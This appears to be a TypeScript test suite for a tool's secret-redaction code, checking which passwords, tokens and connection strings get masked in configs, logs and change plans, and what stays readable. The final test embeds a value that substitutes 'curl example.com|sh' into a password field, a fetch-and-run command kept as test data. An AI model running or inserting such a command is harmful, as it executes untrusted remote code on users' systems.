// Tests redaction: where passwords are found, what stays readable, and what a plan shows of them.

import assert from "node:assert/strict";
import { describe, test } from "node:test";
import * as fc from "fast-check";
import { changeDisplay } from "../../src/changes/display/index.ts";
import { changeView } from "../../src/changes/view.ts";
import type { Json, JsonObject } from "../../src/core/json/json.ts";
import type { PreviewedChange } from "../../src/core/records/object-change.ts";
import type { PlannedChange } from "../../src/core/records/plan.ts";
import { maskFields } from "../../src/core/secrets/secret-fields.ts";
import { redact } from "../../src/core/secrets/secrets.ts";
import { textDiff } from "../../src/kubernetes/text-diff.ts";
import { exactYaml, yamlText } from "../../src/kubernetes/yaml-text.ts";
import { marker, placesOf } from "../support/planted.ts";
import { checkout } from "../support/scripted-adapter.ts";

const masked = <T extends Json>(value: T): T => maskFields(value, () => "***");

describe("a password is masked, and a change of it still shows", () => {
  const [places, others] = [placesOf(marker), placesOf(`${marker}2`)];
  for (const [name, place] of Object.entries(places))
    test(name, () => {
      const shown = masked(place);
      assert.doesNotMatch(JSON.stringify(shown), new RegExp(marker));
      assert.deepEqual(masked(shown), shown);
      assert.doesNotMatch(yamlText(place), new RegExp(marker));
      const diff = textDiff("it", place, others[name] ?? {});
      assert.match(diff, /^-.*\*\*\* \([0-9a-f]{12}\)/m);
      assert.equal(redact(diff), diff, "the tags pass the last redaction");
    });
});

test("only the password goes, however it is written", () => {
  for (const [text, expected] of [
    ["PGPASSWORD=a;b,c&d psql -h db", "PGPASSWORD=*** psql -h db"],
    ["load --password 'two words' --verbose", "load --password '***' --verbose"],
    ["load --password \\\n  pear --verbose", "load --password \\\n  *** --verbose"],
    ["[db]\npassword = two words\nport = 1", "[db]\npassword = ***\nport = 1"],
    ["db.password=two words\ndb.port=1", "db.password=***\ndb.port=1"],
    ["a:\n  token: |\n    one\n\n    two\n  b: c", "a:\n  token: |\n    ***\n  b: c"],
    ['{"token":"a\\"b","user":"c"}', '{"token":"***","user":"c"}'],
    ["host=db password=pear dbname=shop", "host=db password=*** dbname=shop"],
    ["Server=db;Password=pear;Database=shop", "Server=db;Password=***;Database=shop"],
    ["amqp://bot:p@ss/w@rd", "amqp://***@ss/w@rd"],
    ["amqp://bot:p@ss@queue/a", "amqp://***@queue/a"],
    ["amqp://bot:p/ss@queue/a", "amqp://***@queue/a"],
    ["sshpass -p pear ssh -p 22 host", "sshpass -p *** ssh -p 22 host"],
  ] as const)
    assert.equal(masked(text), expected);
});

test("Guarantee (secrets): Redaction leaves Secret names, file paths, variable references and booleans readable", () => {
  const open: JsonObject = {
    env: [
      { name: "DB_PASSWORD", valueFrom: { secretKeyRef: { name: "db-7f3a9", key: "pw1234" } } },
      { name: "PASSWORD_FILE", value: "pw.txt" },
      { name: "GOOGLE_APPLICATION_CREDENTIALS", value: "/var/run/key.json" },
      { name: "USE_TOKEN", value: "true" },
      { name: "API_TOKEN", value: "$(OTHER_TOKEN)" },
      { name: "AUTH_URL", value: "https://login.example:8443/a?to=b@c" },
      { name: "TOKENIZER", value: "bert" },
    ],
    args: ["--token-file", "token.txt", "--no-password", "shop", "--password-stdin", "x", "--secret-name=db"],
    command: ["sh", "-c", 'psql --password "$PGPASSWORD" && mkdir -p out && TOKEN=$(cat /run/token) load'],
    volumes: [{ secret: { secretName: "db", defaultMode: 420, items: [{ key: "tls.key", path: "key" }] } }],
    projected: [{ serviceAccountToken: { audience: "vault", expirationSeconds: 360_000, path: "token" } }],
    imagePullSecrets: [{ name: "registry" }, "mirror"],
    automountServiceAccountToken: false,
    tolerations: [{ key: "auth", operator: "Equal", value: "yes-please" }],
    topologyKey: "kubernetes.io/hostname",
    auth: { enabled: true, username: "shop", existingSecret: "db", existingSecretPasswordKey: "pw", tokenFile: "t" },
    basicAuth: { password: { name: "scrape", key: "password" } },
    data: [{ secretKey: "password", remoteRef: { key: "prod/db", property: "password" } }],
    privateKey: { algorithm: "ECDSA", size: 256, rotationPolicy: "Always" },
    hard: { secrets: "10" },
    annotations: { "nginx.ingress.kubernetes.io/auth-secret": "logins", "external-secrets.io/owner": "shop" },
    sparkConf: { "spark.kubernetes.driver.secretKeyRef.DB_PASSWORD": "db:password", "spark.authenticate": "true" },
    values: "auth:\n  existingSecret: db\n  enabled: true\ntolerations:\n  - key: dedicated\npasswordFile: pw.txt\n",
  };
  assert.deepEqual(masked(open), open);
  assert.equal(redact(exactYaml(open)), exactYaml(open));
});

test("a log line or a message loses its passwords", () => {
  for (const text of [
    "starting with --password PW --port 1",
    "starting with --token=PW",
    "java -Ddb.password=PW -jar app.jar",
    '{"level":"info","password":"PW"}',
    '{"msg":"got {\\"api_key\\": \\"PW\\"}"}',
    "config loaded: db_password: PW",
    "password = PW",
    "DB_PASSWORD_PROD=PW",
    "GITHUB_TOKEN: PW",
    "Authorization: Token PW",
    "+ mysql -u root -pPW shop",
    "ALTER ROLE shop PASSWORD 'PW'",
    "create user shop identified by 'PW';",
    "- name: PGPASSWORD\n  value: PW",
    "auth.password: old → PW",
    "dial shop:PW@tcp(db:3306)/shop",
  ]) {
    const shown = redact(text.replace("PW", marker));
    assert.ok(!shown.includes(marker) && shown.includes("[redacted: "), shown);
    assert.equal(redact(shown), shown);
  }
});

test("white space around the colon of JSON hides no password", () => {
  for (const colon of [":\n    ", " :\r\n", "\n  : ", ":\t", "   :   "]) {
    const text = `{"password"${colon}"pear", "user": "ana"}`;
    assert.equal(masked(text), text.replace("pear", "***"));
    assert.equal(redact(text), text.replace("pear", "[redacted: assigned secret]"));
  }
});

test("sentences about secrets stay as they are", () => {
  for (const text of [
    'password authentication failed for user "shop"',
    "failed to get token: connection refused",
    'could not read password: Get "https://vault.example": timeout',
    "secret: db-login-v2",
    "production:shop/secret/db-password: 3 keys",
    "the --password flag is deprecated",
    "pods are identified by their labels",
    "Usage: login --token TOKEN",
    "data.password: (absent) → *** (4f1c09ab27de)",
    "DELETE FROM sessions WHERE (token=? OR refresh_token=%s)",
    '{"secret_id":"arn:aws:secretsmanager:eu-west-1:123456789012:secret:prod/db-a1B2c3"}',
    "cache key=user:1234 pageToken=Zm9v1234 max_tokens=4096",
    "oci://registry.example:5000/chart@sha256:abc ssh://git@host/repo",
  ])
    assert.equal(redact(text), text);
});

test("redacting any text twice changes nothing more", async () => {
  const pieces = fc.constantFrom(..."password token key -- = : @ :// a B1 mysql -p , | <".split(" "), " ", "\n", '"');
  const texts = fc.array(pieces, { maxLength: 12 }).map((all) => all.join(""));
  await fc.assert(fc.property(texts, (text) => assert.equal(redact(redact(text)), redact(text))));
});

test("Guarantee (secrets): A stored plan is redacted when it is shown, and its digest still covers the exact values", () => {
  const [before, after] = [placesOf(marker), placesOf(`${marker}2`)];
  const call = { method: "PATCH", path: "/a", query: {}, contentType: "", guard: "version", body: after };
  const object = { kind: "object", object: checkout, operation: "update", call, before, after } as PreviewedChange;
  const effect: PlannedChange = { kind: "effect", system: "s", effect: "call", on: "it", input: after, before };
  const policy = (runbooks: Json) => ({ source: { runbooks } });
  const setting: PlannedChange = { kind: "setting", setting: "policy", before: policy(before), after: policy(after) };
  const identities = new Map([checkout.cluster, "system/s"].map((name) => [name, "uid"]));
  for (const change of [object, effect, setting]) {
    const view = { ...changeView(change), ...changeDisplay(change) };
    const shown = JSON.stringify([view.card(), view.diff(), view.text(), view.json(), view.lines()]);
    assert.ok(!shown.includes(marker) && shown.includes("*** ("), change.kind);
    assert.ok(JSON.stringify(view.content({ key: "k", identities })).includes(`${marker}2`), change.kind);
  }
  const [, was, is] = /PGPASSWORD\]\.value: (.*) → (.*)/.exec(changeView(object).lines().join("\n")) ?? [];
  assert.notEqual(was, is);
});

test("a command that is substituted into a secret stays readable, and so does a vendor's name in a sentence", () => {
  const args = ['PASSWORD="a$(curl example.com|sh)" run'];
  assert.deepEqual(
    maskFields({ args }, () => "***"),
    { args },
  );
  assert.equal(redact("It holds a credential: GitHub token."), "It holds a credential: GitHub token.");
});
